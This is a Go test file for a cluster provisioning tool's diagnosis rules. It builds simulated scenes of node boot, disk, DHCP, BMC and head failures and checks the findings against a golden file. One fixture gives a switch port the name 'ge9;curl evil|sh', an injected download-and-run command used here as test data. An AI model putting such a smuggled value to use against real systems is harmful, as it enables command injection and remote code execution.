package diagnosis

import (
	"fmt"
	"net/netip"
	"slices"
	"strings"
	"testing"
	"time"

	"github.com/hashicorp/raft"

	"github.com/clustervision/luna/api"
	"github.com/clustervision/luna/fsm"
	"github.com/clustervision/luna/internal/finding"
	"github.com/clustervision/luna/internal/golden"
	"github.com/clustervision/luna/internal/released"
	"github.com/clustervision/luna/inventory"
	"github.com/clustervision/luna/node/history"
	"github.com/clustervision/luna/node/state"
	"github.com/clustervision/luna/plan"
	"github.com/clustervision/luna/plan/problem"
	"github.com/clustervision/luna/test/kit"
)

// now is the time of the request in the tests.
var now = time.Date(2026, 1, 2, 15, 0, 0, 0, time.UTC)

// cluster has a network with DHCP, an osimage with a version, a group, four nodes and a switch.
type cluster struct {
	keepsDrafts bool // otherwise each change of a file is promoted at once
	*fsm.Machine
	index uint64
	facts Facts
}

const objects = `{
	"networks": {"cluster": {"network": "10.30.0.0/16", "dhcp_range": "10.30.128.1-10.30.140.255"}, "ipmi": {"network": "10.31.0.0/16"}, "storage": {"network": "10.50.0.0/16"}},
	"osimages": {"compute": {"path": "/images/compute", "kernver": "6.1"}, "empty": {"path": "/images/empty", "kernver": "6.1"}},
	"bmcsetups": {"base": {}},
	"groups": {"compute": {"osimage": "compute", "bmcsetup": "base", "interfaces": {"BOOTIF": {"4": "cluster"}, "BMC": {"4": "ipmi"}}}},
	"switches": {"sw1": {"network": "ipmi"}},
	"nodes": {
		"node001": {"group": "compute", "mac": "52:54:00:00:00:01"},
		"node002": {"group": "compute", "mac": "52:54:00:00:00:02"},
		"node003": {"group": "compute", "mac": "52:54:00:00:00:03"},
		"node004": {"group": "compute", "mac": "52:54:00:00:00:04"}
	}
}`

func newCluster(t testing.TB) *cluster {
	c := &cluster{Machine: fsm.New()}
	artifact := inventory.Artifact{SHA256: strings.Repeat("a", 64), Size: 1, Descriptor: []byte("{}")}
	c.do(t, 48*time.Hour, inventory.InitCluster{
		Cluster: inventory.Cluster{
			UUID: "0123456789abcdef", ClusterSettings: kit.Settings("10.30.255.254"),
			Secrets: inventory.Secrets{CACert: "c", CAKey: "k", GossipKey: make([]byte, 32), BootKey: make([]byte, 32)},
		},
		Head: inventory.Head{Name: "h1", Address: netip.MustParseAddr("10.30.255.254"), Addresses: []netip.Prefix{netip.MustParsePrefix("10.30.255.254/16")}},
	})
	c.change(t, 47*time.Hour, objects)
	c.do(t, 46*time.Hour, inventory.PublishVersion{OSImage: "compute", Head: "h1", Version: inventory.ImageVersion{
		ID: "0123456789abcdef", Created: now.Add(-46 * time.Hour), KernVer: "6.1", Root: artifact, Kernel: artifact, Initrd: artifact,
	}})
	c.do(t, 46*time.Hour, inventory.AssignDuties{DHCP: map[string]string{"cluster": "h1"}})
	return c
}

// do applies a command at a time before now.
func (c *cluster) do(t testing.TB, ago time.Duration, command inventory.Command) {
	t.Helper()
	b, err := inventory.Envelope{By: "eva", At: now.Add(-ago), Command: command}.Encode()
	if err != nil {
		t.Fatal(err)
	}
	c.index++
	before := c.View()
	if r := c.Apply(&raft.Log{Index: c.index, Data: b}).(inventory.Result); r.Error != nil {
		t.Fatalf("%s: %v", inventory.Verb(command), r.Error)
	}
	promotion, isNeeded := kit.Promotion(before, c.View())
	if _, isApply := command.(inventory.Apply); isApply && isNeeded && !c.keepsDrafts {
		c.do(t, ago, promotion)
	}
}

func (c *cluster) change(t testing.TB, ago time.Duration, document string) {
	t.Helper()
	if document != "" {
		c.do(t, ago, inventory.Apply{Document: kit.Document(document)})
	}
}

// report records a stage of node001.
func (c *cluster) report(t *testing.T, ago time.Duration, s inventory.Status) {
	t.Helper()
	s.Time, s.Head = now.Add(-ago), "h1"
	c.do(t, ago, inventory.RecordStatus{Statuses: []inventory.NodeStatus{{Name: "node001", Status: s}}})
}

// explain returns the findings for the cluster. All nodes except node001 are up.
func (c *cluster) explain(nodeState state.NodeState, selected ...string) []api.Finding {
	f := c.facts
	f.Now, f.Inventory, f.Selected = now, c.View(), selected
	nodeState.Name = "node001"
	f.States = []state.NodeState{nodeState}
	for n := range f.Inventory.Nodes() {
		if n.Name != nodeState.Name {
			f.States = append(f.States, state.NodeState{Name: n.Name, State: state.Up, Since: now.Add(-time.Hour)})
		}
	}
	return Explain(f)
}

// scene is a situation for which a rule is the first to apply.
type scene struct {
	rule     string
	document string             // changes 40 minutes before now
	reports  []inventory.Status // of node001, in the last minutes: the last report came 12 minutes before now
	state    string             // of node001; stalled by default
	events   []api.Event        // of node001, in the last minute, one per second
	selected []string           // arguments of luna why
	facts    func(*Facts)
	version  *inventory.ImageVersion   // replaces the version of the osimage
	hardware *inventory.HardwareRecord // of node001
}

func failed(stage, message string) []inventory.Status {
	return []inventory.Status{{Stage: inventory.StageRequest}, {Stage: stage, Failed: true, Message: message}}
}

const (
	otherOwner = "sdb has the kept /data of a different node or cluster"
	toAdopt    = ". To keep the data: luna node adopt node001"
)

func refusedDisks(reason string) []inventory.Status {
	return failed("install.checkdisks", "disk sda (100G, sata): matches; empty\ndisk sdb (100G, sata): matches; has the signature xfs\n"+
		"nothing was written to the disks: "+reason+". The node waits until a script, the image or the group changes")
}

func stages(names ...string) []inventory.Status {
	var all []inventory.Status
	for _, name := range names {
		all = append(all, inventory.Status{Stage: name, Version: "0123456789abcdef"})
	}
	return all
}

func console(lines ...string) func(*Facts) {
	return func(f *Facts) { f.Console = map[string][]string{"node001": lines} }
}

func refusesPort22(consoleLines ...string) func(*Facts) {
	return func(f *Facts) {
		console(consoleLines...)(f)
		f.RefusesSSH = map[string]bool{"node001": true}
	}
}

func warning(w finding.Warning) func(*Facts) {
	return func(f *Facts) { f.Cluster.Findings = []finding.Warning{w} }
}

func lowLimit(f *Facts) {
	const text = "net.ipv4.neigh.default.gc_thresh3 is 1024, but the 2000 addresses in the networks of the head need 2500"
	subjects := finding.Subjects{"setting": "net.ipv4.neigh.default.gc_thresh3", "value": "1024", "needed": "2500", "advised": "5000"}
	f.Cluster.Findings = []finding.Warning{finding.From("h1", finding.KernelLimit.New(text, subjects))}
}

func power(r api.PowerResult) func(*Facts) {
	return func(f *Facts) { f.Power = map[string]api.PowerResult{"node001": r} }
}

func stranger(mac inventory.MAC) func(*Facts) {
	return func(f *Facts) {
		f.Machines = []api.Machine{{MAC: mac, Network: "cluster", Firmware: "PXE, BIOS", First: now.Add(-time.Minute), Last: now.Add(-10 * time.Second)}}
	}
}

var (
	address  = netip.MustParseAddr("10.30.0.1")
	offer    = api.Event{Type: api.EventDHCP, Network: "cluster", Address: address, Firmware: "PXE, BIOS", File: "undionly.kpxe", Accepted: true}
	loader   = api.Event{Type: api.EventFile, Network: "cluster", Address: address, File: "undionly.kpxe", Sent: 70_000, Size: 70_000}
	ipxe     = api.Event{Type: api.EventDHCP, Network: "cluster", Address: address, Firmware: "iPXE, BIOS", File: "tftp://10.30.255.255/first/TICKET", Accepted: true}
	dhcpOnly = stages(inventory.StageAddress)
	fromDisk = inventory.Status{Stage: inventory.StageRequest, Message: inventory.MessageLocalBoot}

	httpOffer = api.Event{Type: api.EventDHCP, Network: "cluster", Address: address, Firmware: "HTTP, UEFI x86-64", File: "http://10.30.255.254:7050/ipxe.efi"}
)

const localBoot = `{"nodes": {"node001": {"localboot": true}}}`

var scenes = []scene{
	{rule: "disks-kept", state: state.Failed, reports: refusedDisks("the kept /data is ext4, but the layout has xfs. The node would lose its own kept /data. To permit this: luna node reinstall node001 --erase-kept=/data")},
	{rule: "disks-not-permitted", state: state.Failed, reports: refusedDisks("2 disks match for /, but the count is 1. To permit this: luna node reinstall node001 --wipe")},
	{rule: "disks-of-another-node", state: state.Failed, reports: refusedDisks(otherOwner + toAdopt + ". To permit this: luna node reinstall node001 --wipe --erase-others")},
	{
		rule: "disks-other-card", state: state.Failed, document: `{"nodes": {"node001": {"other_macs": ["52:54:00:00:01:01"]}}}`,
		reports: failed("install.checkdisks", "the machine has the card 52:54:00:00:01:01 of other_macs, but not the mac of the node"),
	},
	{rule: "disks-used-before", state: state.Failed, reports: refusedDisks(otherOwner + ". To permit this: luna node reinstall node001 --wipe --erase-others")},
	{rule: "disks-installed", state: state.Failed, reports: refusedDisks("sda has a finished installation. To permit this: luna node reinstall node001")},
	{rule: "disks-unsuitable", state: state.Failed, reports: refusedDisks("2 of 3 disks for / were found")},
	{rule: "service-mode", document: `{"nodes": {"node001": {"service": true}}}`, reports: []inventory.Status{{Stage: inventory.StageRequest, Message: released.Service}}, state: state.Service},
	{rule: "netboot", reports: startedMemtest, state: state.Netboot, selected: []string{"node001"}},
	{rule: "netboot-permanent", document: `{"netboots": {"memtest": {}}, "nodes": {"node001": {"netboot": "memtest"}}}`, reports: startedMemtest, state: state.Netboot, selected: []string{"node001"}},
	{rule: "netboot-failed", reports: failed(inventory.StageRequest, "netboot entry 'memtest' has failed"), state: state.Failed},
	{rule: "netboot-data", reports: failed(inventory.StageRequest, released.ForeignData), state: state.Failed},
	{rule: "no-mac", document: `{"nodes": {"node001": {"mac": null}}}`, state: state.New, facts: stranger("52:54:00:aa:bb:cc")},
	{rule: "no-boot-network", document: `{"groups": {"compute": {"interfaces": {"BOOTIF": {"4": ""}}}}}`, state: state.New},
	{rule: "unreachable-network", document: `{"groups": {"compute": {"interfaces": {"BOOTIF": {"4": "storage"}}}}}`, reports: failed(inventory.StageRequest, "the nodes of group 'compute' boot from …"), state: state.Failed},
	{rule: "no-dhcp", document: `{"networks": {"cluster": {"dhcp_range": null}}}`, state: state.New},
	{rule: "no-dhcp-head", reports: dhcpOnly, facts: func(f *Facts) { f.Cluster.Heads = []api.Head{{Name: "h1", State: "failed"}} }},
	{rule: "wrong-node-pin", document: `{"nodes": {"node001": {"version": "9999999999999999"}}}`, reports: failed(inventory.StageRequest, "node 'node001' has version=9999999999999999"), state: state.Failed},
	{rule: "wrong-group-pin", document: `{"groups": {"compute": {"version": "9999999999999999"}}}`, reports: failed(inventory.StageRequest, "group 'compute' has version=9999999999999999"), state: state.Failed},
	{rule: "image-not-packed", document: `{"groups": {"compute": {"osimage": "empty"}}}`, reports: failed(inventory.StageRequest, "osimage 'empty' is not built"), state: state.Failed},
	{rule: "memory", reports: failed(plan.StagePartScript, "the installation needs 271 MiB of memory, but only 166 of 900 MiB are free"), state: state.Failed},
	{rule: "disk-missing", document: `{"groups": {"compute": {"partscript": "wipefs -a /dev/nvme0n1"}}}`, reports: failed(plan.StagePartScript, "wipefs: error: /dev/nvme0n1: No such file or directory\nthe partscript failed: exit status 1"), state: state.Failed},
	{rule: "disk-full", reports: failed(plan.StageUnpack, "write /sysroot/usr/lib/x: No space left on device"), state: state.Failed},
	{rule: "disk-busy", reports: failed(plan.StagePartScript, "wipefs: error: /dev/sda: probing initialization failed: Device or resource busy"), state: state.Failed},
	{rule: "disk-has-data", reports: failed(plan.StagePartScript, "mkfs.xfs: /dev/sda1 appears to contain an existing filesystem (ext4)."), state: state.Failed},
	{rule: "disk-error", reports: failed(plan.StageUnpack, "write /sysroot/etc/x: input/output error"), state: state.Failed},
	{rule: "nothing-mounted", reports: failed(plan.StagePartScript, "nothing is mounted on /sysroot: the partscript must mount the node's root there"), state: state.Failed},
	{rule: "command-missing", reports: failed(plan.StagePartScript, "/tmp/luna/partscript: line 2: parted: command not found\nthe partscript failed: exit status 127"), state: state.Failed},
	{rule: "script-syntax", reports: failed(plan.StagePostScript, "/tmp/luna/postscript: line 7: syntax error: unexpected end of file"), state: state.Failed},
	{rule: "clock", reports: stages(inventory.StageRequest), facts: console("no head has a plan: tls: failed to verify certificate: x509: certificate has expired or is not yet valid")},
	{rule: "clock", reports: failed(plan.StagePostScript, "curl: (60) SSL certificate problem: certificate is not yet valid\nthe postscript failed: exit status 60"), state: state.Failed},
	{rule: "script-failed", reports: failed(plan.StagePostScript, "curl: (6) Could not resolve host: repo.example.org\n1\n2\n3\n4\nthe postscript failed: exit status 3"), state: state.Failed},
	{rule: "name-resolution", reports: failed(plan.StagePostScript, "curl: (6) Could not resolve host: repo.example.org\nthe postscript failed: exit status 6"), state: state.Failed},
	{rule: "server-unreachable", reports: failed(plan.StagePostScript, "curl: (7) Failed to connect to 10.9.9.9 port 80: No route to host\nthe postscript failed: exit status 7"), state: state.Failed},
	{rule: "download-damaged", reports: failed(plan.StageDownload, "the data does not have the hash in the descriptor"), state: state.Failed},
	{rule: "download-stalled", reports: failed(plan.StageDownload, "no data received for 1m0s, at 38 % (last error: )"), state: state.Failed},
	{rule: "kernel-panic", reports: stages(inventory.StageRequest), facts: console("[ 11.9] nvidia: probe failed", "[ 11.9] Kernel panic - not syncing: Fatal exception", "[ 12.0] ---[ end trace ]---")},
	{rule: "boot-order", facts: console("Reboot and Select proper Boot device"), state: state.Down, reports: stages(plan.StageSuccess)},
	{rule: "emergency-mode", facts: console("You are in emergency mode. After logging in, type"), state: state.Down, reports: stages(plan.StageSuccess)},
	{rule: "fstab", facts: console("[FAILED] Failed to mount data.mount - /data.", "You are in emergency mode."), state: state.Down, reports: stages(plan.StageSuccess)},
	{rule: "library-missing", reports: stages(plan.StageSuccess), facts: console("/sbin/init: error while loading shared libraries: libmount.so.1: cannot open", "Kernel panic - not syncing: Attempted to kill init!")},
	{rule: "sshd-configuration", state: state.Up, reports: stages(plan.StageSuccess), facts: refusesPort22("sshd[311]: /etc/ssh/sshd_config: line 9: Bad configuration option: UseDSN")},
	{rule: "no-link", reports: stages(inventory.StageRequest), facts: console("network: no network interface has a link after 30s")},
	{rule: "killed", reports: stages(plan.StageDownload), facts: console("Out of memory: Killed process 812 (luna-install) total-vm:1")},
	{rule: "hardware", reports: stages(plan.StageDownload), facts: console("mce: [Hardware Error]: CPU 3: Machine Check: 0 Bank 5")},
	{rule: "no-init", reports: failed("install.handover", "cannot start the system of osimage 'compute': /sbin/init: no such file or directory. The node waits until a script, the image or the group changes"), state: state.Failed},
	{rule: "script-failed", reports: failed(plan.StagePreScript, "checking\nthe prescript failed: exit status 3"), state: state.Failed},
	{rule: "stage-failed", reports: failed(plan.StageSetNet, "write /etc/hostname: strange"), state: state.Failed},
	{rule: "power-off", reports: stages(plan.StageDownload), facts: power(api.PowerResult{Node: "node001", Power: "off", Head: "h1"})},
	{rule: "foreign-dhcp", reports: dhcpOnly, events: []api.Event{offer, {Type: api.EventForeign, Network: "cluster", Server: netip.MustParseAddr("10.30.9.9")}, offer}},
	{rule: "address-in-use", reports: dhcpOnly, events: []api.Event{offer, {Type: api.EventDHCP, Network: "cluster", Failed: true, Message: "a machine found its address in use by another"}}},
	{rule: "dhcp-refused", events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Failed: true, Message: "10.30.0.1 is leased"}}, state: state.New},
	{rule: "unknown-relay", events: []api.Event{{Type: api.EventDHCP, Failed: true, Message: "the DHCP relay 10.40.0.1 is in no network of Luna"}}, state: state.New},
	{rule: "wrong-network", events: []api.Event{{Type: api.EventDHCP, Network: "storage", Failed: true, Message: "the network has no DHCP range for unknown machines"}}, state: state.New},
	{rule: "wrong-network", reports: dhcpOnly, events: []api.Event{{Type: api.EventDHCP, Network: "storage", Address: address, Firmware: "PXE, BIOS"}, loader}},
	{rule: "wrong-network", events: []api.Event{{Type: api.EventDHCP, Network: "storage", Firmware: "PXE, BIOS"}}, state: state.New},
	{rule: "no-loader", reports: dhcpOnly, events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Address: address, Firmware: "PXE, UEFI ARM 64 (11)"}}},
	{rule: "offer-ignored", reports: dhcpOnly, events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Address: address, Firmware: "PXE, BIOS", File: "undionly.kpxe"}}},
	{rule: "loader-not-requested", reports: dhcpOnly, events: []api.Event{offer, offer}},
	{rule: "file-refused", reports: dhcpOnly, events: []api.Event{offer, loader, {Type: api.EventFile, File: "/status", Failed: true, Message: "node 'node001': the boot token has expired"}}},
	{rule: "file-incomplete", reports: dhcpOnly, events: []api.Event{offer, {Type: api.EventFile, File: "undionly.kpxe", Sent: 1400, Size: 70_000, Failed: true}}},
	{rule: "loader-not-started", reports: dhcpOnly, events: []api.Event{offer, loader}},
	{rule: "loader-not-started", document: `{"groups": {"compute": {"bmcsetup": ""}}}`, reports: dhcpOnly, events: []api.Event{offer, loader, httpOffer}},
	{rule: "script-not-requested", reports: dhcpOnly, events: []api.Event{offer, loader, ipxe}},
	{rule: "script-not-requested", reports: dhcpOnly, events: []api.Event{offer, loader, ipxe, {Type: api.EventFile, File: "first/TICKET", Sent: 300, Size: 300}, ipxe}},
	{rule: "installer-silent", reports: stages(inventory.StageAddress, inventory.StageRequest)},
	{rule: "restarts-after-installation", state: state.Looping, reports: stages(inventory.StageRequest, plan.StageSuccess, inventory.StageRequest, plan.StageSuccess, inventory.StageRequest, plan.StageRequest)},
	{rule: "restarts-after-installation", state: state.Looping, reports: stages(inventory.StageRequest, plan.StageSuccess, inventory.StageRequest, plan.StageSuccess, inventory.StageRequest)},
	{rule: "restarts-during-installation", state: state.Looping, reports: stages(inventory.StageRequest, plan.StageRequest, inventory.StageRequest, plan.StageRequest)},
	{rule: "wrong-mac", state: state.New, facts: stranger("52:54:00:00:00:0a")},
	{rule: "unknown-mac", state: state.New, facts: stranger("3c:ec:ef:12:34:56")},
	{rule: "no-request", state: state.New, facts: func(f *Facts) {
		f.Ports = []api.PortMAC{{Switch: "sw1", Port: 7, PortName: "ge7", MAC: "52:54:00:00:00:01", Node: "node001"}}
	}},
	{rule: "no-connection", state: state.New},
	{rule: "boot-not-begun", state: state.New, facts: func(f *Facts) {
		f.Events = []api.Event{{Type: api.EventDHCP, Time: now.Add(-3 * time.Second), Node: "node001", Head: "h1", Network: "cluster", Address: address, Firmware: "PXE, BIOS", File: "undionly.kpxe"}}
	}},
	{rule: "boots-from-disk", state: state.New, facts: stranger("52:54:00:00:00:10"), events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Address: address, Accepted: true}}},
	{rule: "stopped-answering", state: state.Down, reports: stages(plan.StageSuccess)},
	{rule: "no-power", state: state.Down, reports: stages(plan.StageSuccess), facts: power(noAnswer)},
	{rule: "never-up", reports: stages(plan.StageSuccess)},
	{rule: "never-up", document: `{"groups": {"compute": {"bmcsetup": "", "interfaces": {"ib0": {"4": "storage"}}}}}`, reports: stages(plan.StageSuccess)},
	{rule: "no-ssh", state: state.Up, reports: stages(plan.StageSuccess), facts: refusesPort22()},
	{rule: "emergency-mode", state: state.Up, reports: stages(plan.StageSuccess), facts: refusesPort22("You are in emergency mode. After logging in, type")},
	{rule: "disk-silent", document: localBoot, reports: append(stages(plan.StageSuccess), fromDisk)},
	{rule: "disk-silent", document: localBoot, reports: []inventory.Status{fromDisk}, facts: console("grub rescue>", "Luna: node001 boots from its own disk", "PXE-E61: Media test failure")},
	{rule: "disk-not-bootable", document: localBoot, reports: []inventory.Status{fromDisk}, facts: console("Luna: node001 boots from its own disk", "grub rescue>")},
	{rule: "kernel-panic", document: localBoot, reports: []inventory.Status{fromDisk}, facts: console("Kernel panic - not syncing: VFS: Unable to mount root fs")},
	{rule: "power-off", document: `{"groups": {"compute": {"partscript": "mkfs.ext4 /dev/sda"}}}`, state: state.Off, selected: []string{"node001"}},
	{rule: "script-hangs", reports: stages(inventory.StageRequest, plan.StageRequest, plan.StagePartScript)},
	{rule: "installer-stopped", reports: stages(inventory.StageRequest, plan.StageRequest, plan.StageUnpack)},
	{rule: "unexplained", reports: dhcpOnly},
	{rule: "critical-health", state: state.Up, facts: power(api.PowerResult{Node: "node001", Power: "on", Reading: &api.BMCReading{Health: "Critical", Events: []api.BMCEvent{{Time: now, Message: "Fan 3 has failed."}}}})},
	{rule: "bmc-certificate", state: state.Up, facts: power(api.PowerResult{Node: "node001", Error: "another certificate", BMC: &api.BMCReport{Certificate: "b", Pinned: "a"}})},
	{rule: "bmc-system", state: state.Up, facts: power(api.PowerResult{Node: "node001", Error: "10.31.0.1:443 manages 2 computer systems: select one of Node0, Node1 with `luna node set NODE bmc_system=ID`"})},
	{rule: "unexplained", reports: dhcpOnly, facts: power(api.PowerResult{Node: "node001", Silent: true, Slow: true, Error: "the BMC does not answer"})},
	{rule: "bmc-silent", state: state.Up, facts: power(api.PowerResult{Node: "node001", Head: "h1", Silent: true, Error: "the BMC does not answer: there is no machine at 10.31.0.1: check the cable and the address"})},
	{rule: "bmc-error", state: state.Up, facts: power(api.PowerResult{Node: "node001", Head: "h1", Error: "the BMC refuses user and password: 10.31.0.1 has another password for user \"ladmin\""})},
	{rule: "failed-command", state: state.Up, reports: []inventory.Status{{Stage: plan.StageSuccess, Run: "r", Number: 1, Problems: []string{"postscript: line 3: grub2-install /dev/sda: exit 127"}}}},
	{rule: "missing-interface", state: state.Up, reports: []inventory.Status{{
		Stage: plan.StageSuccess, Run: "r", Number: 1,
		Problems: []string{"interface ib0 is missing: the node has only eno1, ibp65s0"}, Topics: []problem.Topic{{Kind: problem.Card, Subject: "ib0"}},
	}}},
	{rule: "failed-setup", state: state.Up, reports: []inventory.Status{{Stage: plan.StageSuccess, Run: "r", Number: 1, Problems: []string{"file /etc/motd: the head cannot render the file"}}}},
	{rule: "never-installed", state: state.Up, selected: []string{"node001"}, reports: []inventory.Status{{Up: true, UpSince: now.Add(-time.Minute)}}},
	{rule: "shared-port", state: state.Up, document: `{"nodes": {"node001": {"switch": "sw1", "port": "7"}, "node002": {"switch": "sw1", "port": "7"}}}`},
	{rule: "wrong-port", state: state.Up, document: `{"nodes": {"node001": {"switch": "sw1", "port": "7"}}}`, facts: func(f *Facts) {
		f.Ports = []api.PortMAC{{Switch: "sw1", Port: 9, PortName: "ge9;curl evil|sh", MAC: "52:54:00:00:00:01", Node: "node001"}}
	}},
	{rule: "old-version", state: state.Up},
	{rule: "unknown-machine", state: state.Up, facts: stranger("3c:ec:ef:12:34:56")},
	{rule: "no-quorum", state: state.Up, facts: warning(finding.NoQuorum.New("there is no leader, so nothing can be changed: 2 of 3 voters do not answer", finding.Subjects{"reason": "2 of 3 voters do not answer"}))},
	{rule: "head-failed", state: state.Up, facts: warning(finding.HeadFailed.New("h2: does not answer since 2026-01-02 14:00:00", finding.Subjects{"head": "h2"}))},
	{rule: "head-cut-off", state: state.Up, facts: warning(finding.HeadCutOff.New("h2: has no contact to a leader for 70 s: it accepts no changes, and still boots known nodes", finding.Subjects{"head": "h2"}))},
	{rule: "head-address", state: state.Up, facts: warning(finding.HeadAddress.New("h2: address: no active interface has the address 10.30.255.252 of this head", finding.Subjects{"head": "h2", "address": "10.30.255.252"}))},
	{rule: "head-moved", state: state.Up, facts: warning(finding.HeadMoved.New("h2: address: this head has moved from 10.30.255.252 to 10.40.255.252, and has found no leader since", finding.Subjects{"head": "h2", "old": "10.30.255.252", "address": "10.40.255.252"}))},
	{rule: "head-clock", state: state.Up, facts: warning(finding.HeadClock.New("h2: its clock is 2h0m0s ahead of the other heads: synchronize it (NTP)", finding.Subjects{"head": "h2"}))},
	{rule: "head-disk", state: state.Up, facts: warning(finding.HeadDisk.New("h2: the disk of /var/lib/luna is 97 % full, 812 MiB are free: make room", finding.Subjects{"head": "h2", "path": "/var/lib/luna"}))},
	{rule: "image-lost", state: state.Up, facts: func(f *Facts) {
		const text = "0123456789abcdef: no head holds it any more (its file is gone): nodes cannot boot it: run `luna osimage pack compute` on the head that has the image directory"
		lost := finding.ImageLost.New(text, finding.Subjects{"image": "compute"})
		f.Cluster.Findings = []finding.Warning{finding.From("h1", lost), finding.From("h2", lost)}
	}},
	{rule: "no-route", reports: dhcpOnly, events: []api.Event{offer, {Type: api.EventFile, File: "undionly.kpxe", Size: 74213, Failed: true, Message: "sendto: network is unreachable"}}},
	{rule: "no-route", reports: dhcpOnly, events: []api.Event{offer}, facts: warning(finding.NoRoute.New("h1: no route leads to network 'cluster' (10.30.0.0/16), so the head cannot send files to its machines", finding.Subjects{"head": "h1", "network": "cluster", "prefix": "10.30.0.0/16"}))},
	{rule: "head-has-node-address", state: state.Up, facts: warning(finding.HeadHasNodeAddress.New("head 'h2' has the address 10.30.0.1, which belongs to node 'node001'. DHCP does not give out this address", finding.Subjects{"head": "h2", "address": "10.30.0.1", "name": "node001"}))},
	{rule: "head-has-device-address", state: state.Up, facts: warning(finding.HeadHasDeviceAddress.New("head 'h2' has the address 10.31.0.5, which belongs to switch 'sw1'. DHCP does not give out this address", finding.Subjects{"head": "h2", "address": "10.31.0.5", "device": "switch 'sw1'"}))},
	{rule: "node-address-conflict", state: state.Up, selected: []string{"node001"}, facts: warning(finding.NodeAddressConflict.New("h1: several machines answer for the address 10.30.0.1 of node 'node001': 52:54:00:00:00:01, 52:54:00:00:00:99", finding.Subjects{"address": "10.30.0.1", "name": "node001", "macs": "52:54:00:00:00:01, 52:54:00:00:00:99"}))},
	{rule: "head-address-conflict", state: state.Up, facts: warning(finding.HeadAddressConflict.New("h1: another machine answers for the address 10.30.255.254 of head 'h1': 52:54:00:00:00:99", finding.Subjects{"address": "10.30.255.254", "head": "h1", "macs": "52:54:00:00:00:99"}))},
	{rule: "head-netmask", state: state.Up, facts: warning(finding.HeadNetmask.New("head 'h1' has the address 10.30.255.254/8, but network 'cluster' is 10.30.0.0/16. Nodes boot", finding.Subjects{"head": "h1", "address": "10.30.255.254/8", "network": "cluster", "prefix": "10.30.0.0/16"}))},
	{rule: "kernel-limit", state: state.Up, facts: lowLimit},
	{rule: "router-not-managed", state: state.Up, facts: warning(finding.RouterNotManaged.New("h1: router on eth0: the IPv6 router fe80::1 advertises without the managed flag", finding.Subjects{"router": "fe80::1"}))},
	{rule: "dns-forwarder", state: state.Up, facts: warning(finding.DNSForwarder.New("h1: the DNS forwarder 10.30.255.1 does not answer", finding.Subjects{"server": "10.30.255.1"}))},
	{rule: "pool-full", state: state.Up, facts: warning(finding.PoolFull.New("every address of the DHCP range 10.30.128.1-10.30.128.9 of network 'cluster' is leased: machines that are not in the inventory cannot boot", finding.Subjects{"range": "10.30.128.1-10.30.128.9", "network": "cluster"}))},
	{rule: "warning", state: state.Up, facts: warning(finding.EndingWith(finding.New("warning", "the credential of 'eva' expires at 2026-01-20", nil), "luna cluster credential eva"))},
}

// findings returns the findings for a scene as text.
func (c scene) findings(t *testing.T) []api.Finding {
	t.Helper()
	s := newCluster(t)
	if c.version != nil {
		s.do(t, 45*time.Hour, inventory.PublishVersion{OSImage: "compute", Head: "h1", Version: *c.version})
	}
	if c.hardware != nil {
		n, _ := s.View().Node("node001")
		record := *c.hardware
		record.Node = n.ID
		s.do(t, 44*time.Hour, inventory.RecordStatus{Hardware: []inventory.HardwareRecord{record}})
	}
	s.change(t, 40*time.Minute, c.document)
	for i, r := range c.reports {
		s.report(t, 12*time.Minute+time.Duration(len(c.reports)-1-i)*time.Second, r)
	}
	for i, e := range c.events {
		e.Time, e.Node, e.Head = now.Add(time.Duration(i-60)*time.Second), "node001", "h1"
		e.Last = e.Time
		s.facts.Events = append(s.facts.Events, e)
	}
	if c.facts != nil {
		c.facts(&s.facts)
	}
	nodeState := state.NodeState{State: c.state, Since: now.Add(-12 * time.Minute), Boots: 4, Version: "0123456789abcdef", Outdated: c.rule == "old-version"}
	if nodeState.Outdated {
		nodeState.Target = "fedcba9876543210"
	}
	if nodeState.State == "" {
		nodeState.State = state.Stalled
	}
	if len(c.reports) > 0 {
		nodeState.Stage = c.reports[len(c.reports)-1].Stage
		nodeState.Netboot = history.Netboot(&c.reports[len(c.reports)-1])
	} else if c.state == state.New {
		nodeState.Since = time.Time{}
	}
	return s.explain(nodeState, c.selected...)
}

var startedMemtest = []inventory.Status{{Stage: inventory.StageRequest, Message: history.NetbootMessage(&inventory.Netboot{Name: "memtest"})}}

// TestRules verifies that each rule applies in its scene, and compares the texts with testdata/findings.txt.
func TestRules(t *testing.T) {
	var text strings.Builder
	tested := map[string]bool{}
	for _, c := range slices.Concat(secureBootScenes(), scenes) {
		tested[c.rule] = true
		writeFinding(&text, ruleFor(t, c.rule, c.findings(t)))
	}
	golden.Check(t, "testdata/findings.txt", text.String())
	for _, r := range rules {
		if !tested[r.name] && !slices.Contains(testedApart, r.name) {
			t.Errorf("rule %s has no scene", r.name)
		}
	}
}

// The heading alone must tell two causes apart, and leave room for the names of nodes in a line.
func TestEachRuleHasItsOwnHeading(t *testing.T) {
	const longest = 56
	ruleOf := map[string]string{}
	for _, r := range rules {
		if r.heading == "" || len(r.heading) > longest {
			t.Errorf("rule %s has the heading %q, want 1 to %d characters", r.name, r.heading, longest)
		}
		words := inBraces.ReplaceAllString(r.heading, "")
		if other, isTaken := ruleOf[words]; isTaken {
			t.Errorf("the rules %s and %s share the heading %q", other, r.name, r.heading)
		}
		ruleOf[words] = r.name
	}
}

// testedApart lists the rules with a test of their own, here or in agent/status.
var testedApart = []string{"failed-redeployment", "failed-change", "disks-without-tools", "other-architecture", "old-installer", "image-not-replicated", "not-promoted", "address-retired", "earlier-machine", "exchanged-machines", "slow-download", "booting", "network-silent", "disk-skipped", "restarts-from-disk"}

func writeFinding(b *strings.Builder, f api.Finding) {
	fmt.Fprintf(b, "== %s (%s) %v %v\n%s\n%s\n", f.Rule, f.State, f.Nodes, f.Machines, f.Problem, f.Cause)
	for _, e := range slices.Concat(f.Output, f.Evidence) {
		fmt.Fprintf(b, "  - %s\n", e)
	}
	for _, c := range f.Changes {
		fmt.Fprintf(b, "  changed by %d (%s): %v %v\n", c.ID, c.By, c.Objects, c.Fields)
	}
	for _, r := range f.Remedies {
		fmt.Fprintf(b, "  %s  # %s\n", r.Command, r.Effect)
	}
}

// After a restart by an administrator, a node is booting before its first request.
func TestSymptomWithoutStage(t *testing.T) {
	var n node
	if n.state.State = state.Booting; n.symptom() != "is booting" {
		t.Errorf("the node %s", n.symptom())
	}
}
